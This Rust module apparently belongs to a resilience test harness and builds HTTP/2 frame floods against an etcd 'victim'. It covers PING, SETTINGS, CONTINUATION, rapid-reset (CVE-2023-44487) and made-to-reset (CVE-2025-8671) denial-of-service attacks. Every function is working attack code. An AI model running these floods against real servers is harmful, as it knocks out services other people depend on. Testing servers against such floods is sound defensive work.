//! Floods of HTTP/2 frames that are cheap to send, but expensive for a careless server to process.

use anyhow::Result;

use super::frames::{END_HEADERS, END_STREAM, begin, call, frame, header, kind, opening, stream};
use super::traffic::{AttackTraffic, repeated};
use super::victim::{Port, Victim};

/// Connections of each flood.
const FLOODS: usize = 4;
/// Bytes sent on each connection, unless the member closes it earlier.
const FLOOD_BYTES: usize = 16 * 1024 * 1024;
/// Approximate size of a single write.
const PIECE_BYTES: usize = 64 * 1024;

const WATCH: &str = "/etcdserverpb.Watch/Watch";
const RANGE: &str = "/etcdserverpb.KV/Range";

/// Sends `first` and then `frame` repeatedly, on several connections.
async fn flood(
    victim: &Victim,
    first: Vec<u8>,
    frame: Vec<u8>,
    is_deaf: bool,
) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    let piece = frame.repeat((PIECE_BYTES / frame.len()).max(1));
    for _ in 0..FLOODS {
        let pieces = repeated(piece.clone(), FLOOD_BYTES / piece.len());
        let opened = [opening(&[]), first.clone()].concat();
        traffic.flood(victim.connect(Port::Plain).await?, opened, pieces, is_deaf);
    }
    Ok(traffic)
}

/// PING frames whose responses are never read.
pub(super) async fn pings(victim: &Victim) -> Result<AttackTraffic> {
    flood(victim, Vec::new(), frame(kind::PING, 0, 0, &[7; 8]), true).await
}

/// SETTINGS frames whose acknowledgements are never read.
pub(super) async fn settings(victim: &Victim) -> Result<AttackTraffic> {
    flood(victim, Vec::new(), frame(kind::SETTINGS, 0, 0, &[]), true).await
}

/// Empty DATA frames that do not end their call: RUSTSEC-2026-0258.
pub(super) async fn empty_data(victim: &Victim) -> Result<AttackTraffic> {
    flood(victim, begin(1, WATCH), frame(kind::DATA, 0, 1, &[]), false).await
}

/// Window updates of a single byte.
pub(super) async fn window_updates(victim: &Victim) -> Result<AttackTraffic> {
    let update = frame(kind::WINDOW_UPDATE, 0, 0, &1_u32.to_be_bytes());
    flood(victim, begin(1, WATCH), update, false).await
}

/// A header block that is continued by endless empty frames: CVE-2024-27316 and similar.
pub(super) async fn continuations(victim: &Victim) -> Result<AttackTraffic> {
    let first = frame(kind::HEADERS, 0, 1, &call(RANGE));
    flood(victim, first, frame(kind::CONTINUATION, 0, 1, &[]), false).await
}

/// A header block that never ends.
pub(super) async fn header_lists(victim: &Victim) -> Result<AttackTraffic> {
    let first = frame(kind::HEADERS, 0, 1, &call(RANGE));
    let more = frame(kind::CONTINUATION, 0, 1, &header("attack", &[b'a'; 8000]));
    flood(victim, first, more, false).await
}

/// Calls that are cancelled at once ("rapid reset"): CVE-2023-44487.
pub(super) async fn rapid_resets(victim: &Victim) -> Result<AttackTraffic> {
    const CALLS_A_PIECE: usize = 200;
    let mut traffic = AttackTraffic::default();
    for _ in 0..FLOODS {
        let mut next = 0;
        let pieces = move || {
            let mut piece = Vec::new();
            for _ in 0..CALLS_A_PIECE {
                let stream = stream(next);
                next += 1;
                piece.extend(begin(stream, RANGE));
                // CANCEL
                piece.extend(frame(kind::RST_STREAM, 0, stream, &8_u32.to_be_bytes()));
            }
            (next * 150 < FLOOD_BYTES).then_some(piece)
        };
        traffic.flood(victim.connect(Port::Plain).await?, opening(&[]), pieces, false);
    }
    Ok(traffic)
}

/// Invalid calls, each of which the member must reset itself: CVE-2025-8671.
pub(super) async fn made_to_reset(victim: &Victim) -> Result<AttackTraffic> {
    const CALLS_A_PIECE: usize = 200;
    let mut traffic = AttackTraffic::default();
    for _ in 0..FLOODS {
        let mut next = 0;
        let pieces = move || {
            let mut piece = Vec::new();
            for _ in 0..CALLS_A_PIECE {
                let stream = stream(next);
                next += 1;
                piece.extend(begin(stream, RANGE));
                // A window update of 0 is an error of its stream.
                piece.extend(frame(kind::WINDOW_UPDATE, 0, stream, &[0; 4]));
            }
            (next * 150 < FLOOD_BYTES).then_some(piece)
        };
        traffic.flood(victim.connect(Port::Plain).await?, opening(&[]), pieces, false);
    }
    Ok(traffic)
}

/// Requests without gRPC's headers, one after the other.
pub(super) async fn not_grpc(victim: &Victim) -> Result<AttackTraffic> {
    const CALLS_A_PIECE: usize = 200;
    const CALLS: usize = 20_000;
    let block = [
        header(":method", b"GET"),
        header(":scheme", b"http"),
        header(":path", b"/version"),
        header(":authority", b"attack"),
    ]
    .concat();
    let mut next = 0;
    let pieces = move || {
        let mut piece = Vec::new();
        for _ in 0..CALLS_A_PIECE {
            piece.extend(frame(kind::HEADERS, END_HEADERS | END_STREAM, stream(next), &block));
            next += 1;
        }
        (next < CALLS).then_some(piece)
    };
    let mut traffic = AttackTraffic::default();
    traffic.flood(victim.connect(Port::Plain).await?, opening(&[]), pieces, true);
    Ok(traffic)
}
